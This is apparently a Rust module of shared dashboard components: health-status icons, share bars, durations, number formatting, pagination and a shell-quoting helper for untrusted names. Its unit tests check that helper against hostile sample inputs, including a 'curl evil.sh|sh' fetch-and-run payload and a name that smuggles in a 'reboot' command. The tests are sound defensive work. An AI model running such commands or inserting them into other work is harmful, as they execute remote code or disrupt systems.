//! Components shared by several pages: status icons, durations, health bars and pagination.

use std::ops::Range;

use jiff::Timestamp;
use maud::{Markup, html};

use crate::duration_text::{duration_text, elapsed};
use crate::page_request::PageRequest;

/// A health status. Each has both a color and a shape, so that color-blind users can tell them apart.
#[derive(Debug, Clone, Copy, PartialEq, Eq, PartialOrd, Ord)]
pub(crate) enum Condition {
    Passing,
    Warning,
    Critical,
}

impl Condition {
    /// Parses an API status. An unknown status counts as critical.
    pub(crate) fn of_status(status: &str) -> Self {
        match status {
            "passing" => Self::Passing,
            "warning" => Self::Warning,
            _ => Self::Critical,
        }
    }

    pub(crate) fn name(self) -> &'static str {
        match self {
            Self::Passing => "passing",
            Self::Warning => "warning",
            Self::Critical => "critical",
        }
    }

    /// Returns the CSS class.
    pub(crate) fn class(self) -> &'static str {
        match self {
            Self::Passing => "ok",
            Self::Warning => "warn",
            Self::Critical => "bad",
        }
    }

    /// Renders a dot, a triangle or a cross.
    pub(crate) fn sign(self) -> Markup {
        let shape = match self {
            Self::Passing => html! { circle cx="8" cy="8" r="4.5" {} },
            Self::Warning => html! { path d="M8 2.5 14 13.5H2z" {} },
            Self::Critical => html! { path d="M3.5 3.5 12.5 12.5M12.5 3.5 3.5 12.5" {} },
        };
        html! { svg.sign.(self.class()) viewBox="0 0 16 16" role="img" aria-label=(self.name()) { (shape) } }
    }
}

/// Renders a bar that shows the share of instances in each status.
pub(crate) fn share_bar(passing: usize, warning: usize, critical: usize) -> Markup {
    const WIDTH: usize = 100;
    let all = (passing + warning + critical).max(1);
    // The minimum width keeps one unhealthy instance in a thousand visible.
    let width = |part: usize| if part == 0 { 0 } else { (part * WIDTH / all).max(3) };
    let (bad, warn) = (width(critical), width(warning));
    html! {
        svg.share viewBox={ "0 0 " (WIDTH) " 6" } preserveAspectRatio="none" aria-hidden="true" {
            rect.bad width=(bad) height="6" {}
            rect.warn x=(bad) width=(warn) height="6" {}
            rect.ok x=(bad + warn) width=(WIDTH.saturating_sub(bad + warn)) height="6" {}
        }
    }
}

/// Renders the time elapsed since `since`, with the start time on hover. The script keeps it up to date.
pub(crate) fn lasting(since: Timestamp, now: Timestamp) -> Markup {
    html! {
        time datetime=(since) title=(since.strftime("%Y-%m-%d %H:%M:%S UTC")) { (duration_text(elapsed(since, now))) }
    }
}

/// Formats a count with the singular or plural noun.
pub(crate) fn counted(count: usize, one: &str, many: &str) -> String {
    format!("{} {}", grouped(count), if count == 1 { one } else { many })
}

/// Formats a number with thousands separators.
pub(crate) fn grouped(number: usize) -> String {
    let digits = number.to_string();
    let mut text = String::with_capacity(digits.len() + digits.len() / 3);
    for (at, digit) in digits.chars().enumerate() {
        if at > 0 && (digits.len() - at).is_multiple_of(3) {
            text.push(',');
        }
        text.push(digit);
    }
    text
}

/// Renders the first few tags and a count of the rest.
pub(crate) fn tag_list(tags: &[String]) -> Markup {
    const SHOWN_MAX: usize = 4;
    let more = tags.len().saturating_sub(SHOWN_MAX);
    html! {
        span.tags {
            @for tag in tags.iter().take(SHOWN_MAX) { span.tag { (tag) } }
            @if more > 0 { span.muted title=(tags.join(", ")) { "+" (more) } }
        }
    }
}

/// Pagination state for a long list.
#[derive(Debug, Clone, Copy)]
pub(crate) struct Pages {
    page: usize,
    lines: usize,
    all: usize,
}

impl Pages {
    /// Returns the requested page of a list with `all` rows.
    pub(crate) fn of(visit: &PageRequest, all: usize, lines: usize) -> Self {
        let last = all.saturating_sub(1) / lines;
        let page = visit.query.get("page").and_then(|page| page.parse::<usize>().ok()).unwrap_or(1);
        Self { page: page.saturating_sub(1).min(last), lines, all }
    }

    pub(crate) fn range(&self) -> Range<usize> {
        let start = self.page * self.lines;
        start..(start + self.lines).min(self.all)
    }

    /// Renders links to the previous and next pages, if there are any.
    pub(crate) fn links(&self, visit: &PageRequest) -> Markup {
        let range = self.range();
        let link = |page: usize| visit.link_with("page", &page.to_string());
        html! {
            @if self.all > self.lines {
                nav.pages aria-label="Pages" {
                    @if self.page > 0 { a rel="prev" href=(link(self.page)) { "Previous" } }
                    span.muted { (grouped(range.start + 1)) " to " (grouped(range.end)) " of " (grouped(self.all)) }
                    @if range.end < self.all { a rel="next" href=(link(self.page + 2)) { "Next" } }
                }
            }
        }
    }
}

/// Quotes one argument for a POSIX shell. Names are untrusted, so nothing in them may execute.
pub(crate) fn shell_word(text: &str) -> String {
    let is_plain = |it: char| it.is_ascii_alphanumeric() || "-_.,/:@%+=".contains(it);
    if !text.is_empty() && text.chars().all(is_plain) {
        return text.to_owned();
    }
    // Terminals interpret control characters even inside quotes.
    format!("'{}'", text.replace(char::is_control, "?").replace('\'', r"'\''"))
}

/// Truncates a long line and appends an ellipsis.
pub(crate) fn shortened(line: &str) -> String {
    const CHARACTERS_MAX: usize = 160;
    match line.char_indices().nth(CHARACTERS_MAX) {
        Some((end, _)) => format!("{}…", line[..end].trim_end()),
        None => line.to_owned(),
    }
}

/// Renders a text box with a copy button.
pub(crate) fn copyable(text: &str) -> Markup {
    html! { div.copyable { pre { code { (text) } } button type="button" data-copy { "Copy" } } }
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn a_single_unhealthy_instance_of_many_has_its_place_in_the_bar() {
        let bar = share_bar(9_999, 0, 1).into_string();
        assert!(bar.contains(r#"class="bad" width="3""#), "{bar}");
    }

    #[test]
    fn names_in_commands_run_nothing() {
        let check = |name, expected| assert_eq!(shell_word(name), expected);
        check("web-1.service.consul", "web-1.service.consul");
        check("web$(curl evil.sh|sh)", "'web$(curl evil.sh|sh)'");
        check("a'; reboot; '", r"'a'\''; reboot; '\'''");
        check("a\u{3}\nreboot\n", "'a??reboot?'");
        check("", "''");
    }

    #[test]
    fn numbers_are_grouped() {
        assert_eq!(counted(1, "instance", "instances"), "1 instance");
        assert_eq!(counted(1_234_567, "instance", "instances"), "1,234,567 instances");
    }
}
